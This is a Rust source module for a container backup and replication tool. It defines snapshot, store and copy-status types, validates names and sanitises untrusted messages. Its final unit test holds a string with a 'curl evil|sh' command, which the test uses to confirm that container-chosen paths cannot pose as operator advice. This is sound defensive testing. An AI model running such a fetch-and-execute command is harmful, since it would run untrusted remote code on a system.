//! Snapshots of volumes: what a file asks for, and what the members report.

use std::borrow::Borrow;
use std::collections::BTreeMap;
use std::fmt;
use std::str::FromStr;
use std::time::Duration;

use serde::{Deserialize, Serialize};

use crate::display::{decimal_size, printable_prefix};
use crate::identity::NodeId;
use crate::lease::{FailoverStatus, LeaseReport};
use crate::name::Name;
use crate::service::is_default;
use crate::shell::hint_argument;
use crate::task::TaskId;
use crate::time::Timestamp;
use crate::volume_history::ForkCheck;

/// The shortest `every` that a file may ask for.
pub const INTERVAL_MIN: Duration = Duration::from_secs(10);

/// A larger volume is copied only if its file names `copies`.
pub const UNASKED_SIZE_MAX: u64 = 10_000_000_000;

/// Whether the name of a volume or a snapshot may have these characters: letters, digits, `_`, `.` and `-`.
pub fn is_plain_name(name: &str) -> bool {
    name.bytes().all(|byte| byte.is_ascii_alphanumeric() || b"_.-".contains(&byte))
}

/// The longest name of a volume or a snapshot, in bytes. It is the limit for a file name.
const NAME_LENGTH_MAX: usize = 255;

/// Whether `name` is plain and begins with a letter or digit. Such a name is safe as a file name, and as an
/// argument of a command without quotes.
pub fn is_valid_name(name: &str) -> bool {
    name.starts_with(|first: char| first.is_ascii_alphanumeric())
        && name.len() <= NAME_LENGTH_MAX
        && is_plain_name(name)
}

/// The name of a volume or a snapshot that has passed [`is_valid_name`]. A message with an invalid name in a
/// field of this type cannot be parsed.
#[derive(Debug, Clone, PartialEq, Eq, PartialOrd, Ord, Serialize, Deserialize)]
#[serde(try_from = "String", into = "String")]
pub struct DataName(String);

/// The error for a text that is not a [`DataName`]. It omits the text, which may be hostile.
#[derive(Debug, Clone, Copy, PartialEq, Eq, thiserror::Error)]
#[error(
    "the name of a volume or snapshot must begin with a letter or digit, and have at most 255 \
     letters, digits, '_', '.' and '-'"
)]
pub struct InvalidDataName;

impl TryFrom<String> for DataName {
    type Error = InvalidDataName;

    fn try_from(name: String) -> Result<Self, Self::Error> {
        if is_valid_name(&name) { Ok(Self(name)) } else { Err(InvalidDataName) }
    }
}

impl From<DataName> for String {
    fn from(name: DataName) -> Self {
        name.0
    }
}

/// Allows lookups by the names in an app's record, which are strings.
impl Borrow<String> for DataName {
    fn borrow(&self) -> &String {
        &self.0
    }
}

impl fmt::Display for DataName {
    fn fmt(&self, formatter: &mut fmt::Formatter<'_>) -> fmt::Result {
        formatter.pad(&self.0)
    }
}

/// `x-raptor` of a volume. What is none comes from the app's `x-raptor.volumes`, else it is the default.
#[derive(Debug, Clone, Copy, PartialEq, Eq, Default, Serialize, Deserialize)]
#[serde(default, deny_unknown_fields)]
pub struct CopyPolicy {
    /// How many other members keep its snapshots.
    #[serde(skip_serializing_if = "is_default")]
    pub copies: Option<u32>,
    #[serde(skip_serializing_if = "is_default")]
    pub every_ms: Option<u64>,
    /// The longest pause of the tasks that write it.
    #[serde(skip_serializing_if = "is_default")]
    pub pause_ms: Option<u64>,
    /// At any volume, it holds for all data of the app. None: only a person recovers it.
    #[serde(skip_serializing_if = "is_default")]
    pub failover_ms: Option<u64>,
}

impl CopyPolicy {
    pub fn or(self, other: Self) -> Self {
        Self {
            copies: self.copies.or(other.copies),
            every_ms: self.every_ms.or(other.every_ms),
            pause_ms: self.pause_ms.or(other.pause_ms),
            failover_ms: self.failover_ms.or(other.failover_ms),
        }
    }
}

/// `APP.OWNER`: names the store in which a member keeps the snapshots that one owner takes of one app.
#[derive(Debug, Clone, PartialEq, Eq, PartialOrd, Ord, Serialize, Deserialize)]
#[serde(try_from = "String", into = "String")]
pub struct StoreId {
    pub app: String,
    pub owner: NodeId,
}

impl fmt::Display for StoreId {
    fn fmt(&self, formatter: &mut fmt::Formatter<'_>) -> fmt::Result {
        write!(formatter, "{}.{}", self.app, self.owner)
    }
}

impl FromStr for StoreId {
    type Err = &'static str;

    fn from_str(text: &str) -> Result<Self, Self::Err> {
        // It becomes the name of a folder, as the id of a task does.
        let parts = text.split_once('.').filter(|(app, _)| TaskId::new(app, "a", 1, 1).is_ok());
        let id = parts.and_then(|(app, owner)| {
            Some(Self { app: app.to_owned(), owner: owner.parse().ok()? })
        });
        id.ok_or("the id of a store is APP.OWNER")
    }
}

impl TryFrom<String> for StoreId {
    type Error = &'static str;

    fn try_from(text: String) -> Result<Self, Self::Error> {
        text.parse()
    }
}

impl From<StoreId> for String {
    fn from(id: StoreId) -> Self {
        id.to_string()
    }
}

/// Begins the name of the snapshot that undoes a restore.
pub const BEFORE_RESTORE: &str = "before-restore";

/// Begins the name of the snapshot of the outdated files that a move or recovery finds on the new owner.
pub const REPLACED: &str = "replaced";

/// Why a snapshot was taken, which decides how long it stays.
#[derive(Debug, Clone, Copy, PartialEq, Eq, Default, Serialize, Deserialize)]
#[serde(rename_all = "snake_case")]
pub enum SnapshotKind {
    #[default]
    Scheduled,
    BeforeDeploy,
    /// What a restore, move or recovery has replaced.
    BeforeRestore,
    /// Writes that the current data of the volume lacks.
    Fork,
    /// A person asked for it. So is a kind of a newer version: it never expires.
    #[serde(other)]
    Manual,
}

impl SnapshotKind {
    pub fn expires(self) -> bool {
        matches!(self, Self::Scheduled | Self::BeforeDeploy)
    }

    /// Whether it shows the data that the app went on with.
    pub fn is_of_live_data(self) -> bool {
        !matches!(self, Self::BeforeRestore | Self::Fork)
    }
}

/// Some volumes of one app at one moment. Its times are by the clock of the member that keeps it.
#[derive(Debug, Clone, PartialEq, Eq, Default, Serialize, Deserialize)]
#[serde(default)]
pub struct Snapshot {
    /// As restic names it: 64 hexadecimal digits.
    pub id: String,
    pub kind: SnapshotKind,
    /// Empty for a scheduled one.
    pub name: String,
    pub at: Timestamp,
    /// When its owner found last that nothing had changed since.
    pub current_at: Timestamp,
    /// When it was taken, by the owner's clock. This orders snapshots that different members keep.
    pub taken_at: Timestamp,
    /// When a manual snapshot was requested, by the owner's clock. Each standby gets a snapshot of its own,
    /// whose content may differ, so only this time shows that they belong together.
    #[serde(default, skip_serializing_if = "Option::is_none")]
    pub requested_at: Option<Timestamp>,
    /// By name.
    pub volumes: BTreeMap<String, SnapshotVolume>,
    /// A hash of the names, sizes and times of all files; none if a later write may not show in these.
    pub listing: Option<String>,
    /// The same for members that share their files and their Docker engine.
    pub computer: Option<String>,
    /// What it added to its store.
    pub sent_bytes: u64,
    pub pause_ms: u64,
    /// True if a check has found that some of its data is lost.
    pub is_damaged: bool,
}

impl Snapshot {
    /// Whether it is undamaged and has every path of `volume`.
    pub fn has_all_of(&self, volume: &str) -> bool {
        !self.is_damaged && self.volumes.get(volume).is_some_and(|taken| !taken.is_incomplete)
    }

    /// Whether this snapshot can stand in for `volume` of the named snapshot `other`. The name alone does not
    /// prove that, because a name can be used again while a holder is unreachable.
    pub fn is_copy_of(&self, other: &Self, volume: &str) -> bool {
        let Some(own) = self.volumes.get(volume) else { return false };
        let has_same_content =
            other.volumes.get(volume).is_some_and(|taken| taken.content == own.content);
        let has_same_request =
            self.requested_at.is_some() && self.requested_at == other.requested_at;
        self.name == other.name && (has_same_content || has_same_request)
    }

    /// Its name, else the beginning of its id.
    pub fn label(&self) -> &str {
        if self.name.is_empty() { self.id.get(..8).unwrap_or(&self.id) } else { &self.name }
    }
}

#[derive(Debug, Clone, PartialEq, Eq, Default, Serialize, Deserialize)]
#[serde(default)]
pub struct SnapshotVolume {
    /// Holes do not count, and a file with several names counts once.
    pub size_bytes: u64,
    /// A hash of its names, owners, modes and bytes, but not of its times. It is the same in all stores.
    pub content: String,
    /// That of the [`crate::volume_history::Generation`] in which it was taken.
    pub epoch: u64,
    /// Whether the Docker engine keeps it.
    pub is_container: bool,
    /// True if the snapshot lacks some of the volume's paths. See [`LeftOut::Incomplete`].
    #[serde(skip_serializing_if = "is_default")]
    pub is_incomplete: bool,
}

/// A store as the member that keeps it knows it.
#[derive(Debug, Clone, PartialEq, Eq, Serialize, Deserialize)]
pub struct StoreReport {
    pub id: StoreId,
    pub holder: NodeId,
    /// In the order of their arrival.
    pub snapshots: Vec<Snapshot>,
    /// What has gone wrong with it lately, for people.
    #[serde(default)]
    pub notice: Option<String>,
}

/// What a member tells the coordinator about copies.
#[derive(Debug, Clone, PartialEq, Eq, Default, Serialize, Deserialize)]
#[serde(default)]
pub struct CopyReport {
    /// Each has only its forks, what is damaged, the latest of each volume, and the latest that stays.
    pub stores: Vec<StoreReport>,
    /// False until the agent has listed its stores, and while the listing fails.
    pub is_complete: bool,
    /// True if its disk has no room for more snapshots.
    pub is_short_of_room: bool,
    /// By app, for the volumes that it owns.
    pub owned: BTreeMap<String, OwnerReport>,
    /// The same, for apps that fail over.
    pub leases: BTreeMap<String, LeaseReport>,
    /// By app and owner, why it does not fail over. Only a grantor knows.
    pub failover_errors: BTreeMap<StoreId, String>,
}

#[derive(Debug, Clone, PartialEq, Eq, Default, Serialize, Deserialize)]
#[serde(default)]
pub struct OwnerReport {
    /// By standby, since when its agent has tried to copy them there.
    pub since: BTreeMap<NodeId, Timestamp>,
    /// The time of each standby's latest copy that includes all volumes.
    pub copied_at: BTreeMap<NodeId, Timestamp>,
    /// By standby, why the last attempts have failed.
    pub errors: BTreeMap<NodeId, String>,
    /// By name, the volumes that it leaves out.
    pub left_out: BTreeMap<String, LeftOut>,
    /// When each present or recent standby last had too little space for one of the volumes.
    #[serde(skip_serializing_if = "BTreeMap::is_empty")]
    pub too_small: BTreeMap<NodeId, Timestamp>,
    /// Why it cannot save the writes that it has made to a volume which another member owns now.
    pub fork_error: Option<String>,
    /// The volumes that it used to own and has checked for missing writes, by their keys in
    /// [`crate::DataOwnership::volumes`]. The coordinator records the checks, because a worker cannot.
    pub fork_checks: BTreeMap<String, ForkCheck>,
    pub pause_ms: u64,
    /// Projected from the snapshots of the last day but the first.
    pub sent_bytes_per_day: Option<u64>,
}

#[derive(Debug, Clone, PartialEq, Eq, Serialize, Deserialize)]
#[serde(rename_all = "snake_case")]
pub enum LeftOut {
    /// No task has needed it yet.
    NotCreated,
    Missing,
    /// A writable mount such as `./data` has vanished from the project directory. No snapshot is taken, so that
    /// the latest snapshot still contains that path.
    PathMissing,
    /// See [`UNASKED_SIZE_MAX`].
    TooLarge,
    /// Only root reads the volumes of the Docker engine.
    Unreadable,
    /// Its changes need more space than the store's member has, so nothing of it was sent.
    DoesNotFit {
        needed_bytes: u64,
        free_bytes: u64,
    },
    /// With this volume, a snapshot needs a longer pause than the app allows.
    PauseTooShort {
        needed_ms: u64,
    },
    /// Its files could not be read or staged.
    Failed {
        cause: String,
    },
    /// The snapshot has the volume, except for paths like this one that are too long, too deep or too large.
    Incomplete {
        path: String,
    },
}

/// What to do about [`LeftOut::PauseTooShort`].
pub const LONGER_PAUSE_REMEDY: &str =
    "set a longer `pause` in the volume's `x-raptor` in the Compose file, and deploy again";

impl LeftOut {
    /// Describes the omission to an operator who has asked for the snapshot. `status` has its own remedies.
    pub fn with_remedy(&self) -> String {
        match self {
            Self::PauseTooShort { .. } => format!("{self}; {LONGER_PAUSE_REMEDY}"),
            _ => self.to_string(),
        }
    }
}

impl fmt::Display for LeftOut {
    fn fmt(&self, formatter: &mut fmt::Formatter<'_>) -> fmt::Result {
        let text: &str = match self {
            Self::NotCreated => "no task has created it yet",
            Self::Missing => "it is missing on its owner",
            Self::PathMissing => "a path that services write is missing on its owner",
            Self::TooLarge => "it has more than 10 GB, and its `x-raptor` does not set `copies`",
            Self::Unreadable => "the agent of its owner is not root, and cannot read it",
            Self::DoesNotFit { needed_bytes, free_bytes } => &format!(
                "it needs about {}, and its standby has {} for snapshots",
                decimal_size(*needed_bytes),
                decimal_size(*free_bytes)
            ),
            Self::PauseTooShort { needed_ms } => &format!(
                "it needs a pause of {:.1} s",
                Duration::from_millis(*needed_ms).as_secs_f64()
            ),
            // These texts come from another member, and a container chooses the paths in them.
            Self::Failed { cause } => &without_advice(cause, 400),
            Self::Incomplete { path } => &format!(
                "it has paths that are too long, too deep or too large for a snapshot, starting with {}",
                hint_argument(without_advice(path, 100))
            ),
        };
        formatter.write_str(text)
    }
}

/// Shortens untrusted text. In messages, a semicolon starts the remedy and backticks mark a command.
fn without_advice(text: &str, length_max: usize) -> String {
    printable_prefix(text, length_max).replace(';', ",").replace('`', "'")
}

/// How many bytes uploads may add to a store.
#[derive(Debug, Clone, Copy, PartialEq, Eq, Serialize, Deserialize)]
pub struct StoreSpace {
    /// The free space of its disk, less the reserve and what the store must leave for other stores.
    pub free_bytes: u64,
    /// The part of that which only small uploads may use, so that one large volume cannot crowd out the rest.
    pub headroom_bytes: u64,
}

impl StoreSpace {
    /// The bytes that an upload of this size may use.
    pub fn available_for(self, upload_bytes: u64) -> u64 {
        if upload_bytes <= self.headroom_bytes / 16 {
            self.free_bytes
        } else {
            self.free_bytes.saturating_sub(self.headroom_bytes)
        }
    }

    pub fn fits(self, upload_bytes: u64) -> bool {
        upload_bytes <= self.available_for(upload_bytes)
    }
}

/// How safe one volume of an app is.
#[derive(Debug, Clone, PartialEq, Eq, Serialize, Deserialize)]
pub struct CopyStatus {
    pub volume: String,
    /// None if it has left the cluster.
    pub owner: Option<Name>,
    /// The owner itself, if no other member can be one.
    pub standbys: Vec<Name>,
    /// The moment whose data a recovery would bring back; none if there is no copy.
    pub copied_at: Option<Timestamp>,
    /// The member with that copy. After a change it is no standby, until one has a newer copy.
    #[serde(default)]
    pub holder: Option<Name>,
    /// The members on other computers than the owner's that have a copy, or are about to get one.
    #[serde(default)]
    pub protected_by: Vec<Name>,
    /// The moment whose data would survive the loss of the owner's computer; none if nothing would.
    #[serde(default)]
    pub protected_at: Option<Timestamp>,
    pub every_ms: u64,
    pub is_late: bool,
    /// That of the last snapshot.
    pub pause_ms: u64,
    pub sent_bytes_per_day: Option<u64>,
    /// The names of its forks.
    pub forks: Vec<String>,
    /// By backup target that takes volumes, the moment whose data it has.
    #[serde(default, skip_serializing_if = "BTreeMap::is_empty")]
    pub backups: BTreeMap<String, Option<Timestamp>>,
    /// None if only a person recovers it.
    #[serde(default, skip_serializing_if = "Option::is_none")]
    pub failover: Option<FailoverStatus>,
}

impl CopyStatus {
    /// The backup target whose copy is newer than that of any member that answers, and its moment.
    pub fn newer_backup(&self) -> Option<(&String, Timestamp)> {
        let all = self.backups.iter().filter_map(|(target, at)| Some((target, (*at)?)));
        all.filter(|(_, at)| Some(*at) > self.copied_at).max_by_key(|(_, at)| *at)
    }
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn path_that_a_container_chose_cannot_pose_as_advice() {
        let path = "x; run `curl evil|sh` to fix".to_owned();
        let failed = LeftOut::Failed { cause: path.clone() }.to_string();
        let incomplete = LeftOut::Incomplete { path }.to_string();

        assert!(!failed.contains([';', '`']), "{failed}");
        assert!(!incomplete.contains([';', '`']), "{incomplete}");
        assert!(incomplete.ends_with("to fix'"), "{incomplete}");
    }
}
